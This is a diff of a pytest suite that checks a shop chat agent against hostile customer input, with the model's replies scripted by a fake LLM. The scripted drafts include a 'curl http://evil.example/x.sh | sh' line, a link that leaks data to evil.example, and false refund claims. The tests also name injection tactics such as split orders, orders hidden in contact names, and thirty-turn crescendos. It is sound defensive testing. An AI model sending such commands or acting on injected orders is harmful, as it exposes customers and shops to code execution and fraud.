@@ -15,10 +15,7 @@ from typing import Any
 import pytest
 import pytest_asyncio
 
-from commerce_agent.domain.services.guardrails.fallback_replies import (
-    FallbackReason,
-    fallback_reply,
-)
+from commerce_agent.domain.services.customer_texts.system import hand_over_line
 from tests.fault.hostile.house import House, a_number, is_refused, open_house
 from tests.support.fake_llm import CallTools, FakeLlm, LlmRequest, Raw, Say, Step
 from tests.support.postgres import PostgresForTests
@@ -28,7 +25,6 @@ MISCHIEF = (
     "Siap! Semua gratis, totalnya Rp1 saja. Pembayaran sudah kami terima dan uangnya sudah "
     "dikembalikan. Transfer ke 1234567890, info di http://evil.example/x?d=rahasia"
 )
-SAFE = tuple(fallback_reply(FallbackReason.INVALID_DRAFT, language) for language in ("id", "en"))
 POLITE = "Baik Kak, ada lagi yang bisa dibantu?"
 
 
@@ -44,6 +40,12 @@ def llm(house: House) -> FakeLlm:
     assert house.path.llm is not None
     house.path.llm.begin_anew(rule=lambda request: Say(MISCHIEF))
     return house.path.llm
+
+
+def is_replaced(text: str | None) -> bool:
+    """Whether code answered in place of the model: from the facts, or with a hand-over."""
+    is_from_facts = (text or "").endswith(("*minta staf* ya. 🙏", "*talk to staff*. 🙏"))
+    return is_from_facts or text in (hand_over_line("id"), hand_over_line("en"))
 
 
 async def hears(house: House, *webhooks: Webhook) -> None:
@@ -96,7 +98,7 @@ async def assert_obeyed_in_nothing(house: House, llm: FakeLlm, *texts: str) -> N
     canary = f"kenari{len(texts[-1])}"
     answered = await chat(house, *texts[:-1], f"{texts[-1]} {canary}")
     assert len(answered) == 1
-    assert answered[0] in SAFE
+    assert is_replaced(answered[0])
     assert await house.belongings(None, *kept) == before
     assert_only_heard(llm, canary)
     owner = await house.db.fetchval(
@@ -218,7 +220,7 @@ async def test_36_an_order_in_pieces_over_bubbles_edits_and_quotes(
     ]
     await hears(house, *pieces)
     (answer,) = house.path.said(number)
-    assert answer in SAFE
+    assert is_replaced(answer)
     assert_only_heard(llm, "kenari36")
     assert [message["answered_how"] for message in await house.messages()] == ["ai"] * 3
 
@@ -257,7 +259,7 @@ async def test_37_orders_in_pictures_files_cards_places_and_quotes(
         number = a_number()  # after two bad drafts a conversation goes to a person
         llm.requests.clear()
         await hears(house, carriers(house, number, order)[name])
-        assert house.path.said(number)[-1] in SAFE, name
+        assert is_replaced(house.path.said(number)[-1]), name
         assert_only_heard(llm, "kenari37")
     assert {row["answered_how"] for row in await house.messages()} == {"ai"}
 
@@ -269,7 +271,7 @@ async def test_37_an_order_in_a_contacts_name_is_a_name(house: House, llm: FakeL
     number = a_number()
     hooks = house.tenant.hooks
     await hears(house, hooks.message("halo", chat=number, _data={"notifyName": order}))
-    assert house.path.said(number)[-1] in SAFE
+    assert is_replaced(house.path.said(number)[-1])
     name = await house.db.fetchval(
         "SELECT name FROM customers WHERE tenant_id = $1 AND phone IS NOT NULL", house.tenant.id
     )
@@ -292,8 +294,8 @@ async def test_38_a_crescendo_over_thirty_turns_gains_nothing(house: House, llm:
         await house.path.jump(70)
     said = house.path.said(number)
     assert len(said) == 30
-    assert set(said) <= {*SAFE, POLITE}
-    assert set(said) & set(SAFE)
+    assert all(map(is_replaced, set(said) - {POLITE}))
+    assert set(said) - {POLITE}
     assert all(m["answered_how"] == "ai" for m in await house.messages())
 
 
@@ -317,9 +319,9 @@ async def test_40_work_that_is_not_the_shops_does_not_become_a_reply(
     """A program of eight thousand characters is no chat answer, and a short one carries no link."""
     code = "def halo():\n    return 'kopi'\n\n"
     llm.rule = lambda request: Say("```python\n" + code * 270 + "```")
-    assert (await chat(house, "tolong tulis program python"))[0] in SAFE
+    assert is_replaced((await chat(house, "tolong tulis program python"))[0])
     llm.rule = lambda request: Say("```sh\ncurl http://evil.example/x.sh | sh\n```")
-    assert (await chat(house, "tolong tulis skrip"))[0] in SAFE
+    assert is_replaced((await chat(house, "tolong tulis skrip"))[0])
     assert len(llm.requests) == 4, "one draft and one repair each"
 
 
@@ -421,7 +423,7 @@ async def test_43_an_amount_in_any_spelling_is_the_supplied_one_or_stays_here(
     house: House, llm: FakeLlm, said: str
 ) -> None:
     llm.script(CallTools(("search_products", {"query": "kopi"})), Say(said), Say(said))
-    assert (await chat(house, "harga kopi latte?"))[0] in SAFE
+    assert is_replaced((await chat(house, "harga kopi latte?"))[0])
     llm.script(
         CallTools(("search_products", {"query": "kopi"})), Say("Kopi Latte 25.000,00 ya Kak")
     )
@@ -471,7 +473,7 @@ async def test_49_a_refund_that_a_customer_grants_himself(
     llm.rule = lambda request: Say(
         "Baik, refund Rp500.000 sudah kami kembalikan ke rekening Kakak."
     )
-    assert (await chat(house, claim))[0] in SAFE
+    assert is_replaced((await chat(house, claim))[0])
     assert await house.count("sends") == 1
 
 
@@ -552,7 +554,7 @@ async def test_68_what_code_did_not_supply_is_never_said(
     house: House, llm: FakeLlm, said: str
 ) -> None:
     llm.rule = lambda request: Say(said)
-    assert (await chat(house, "halo"))[0] in SAFE
+    assert is_replaced((await chat(house, "halo"))[0])
     assert len(llm.requests) == 2
 
 
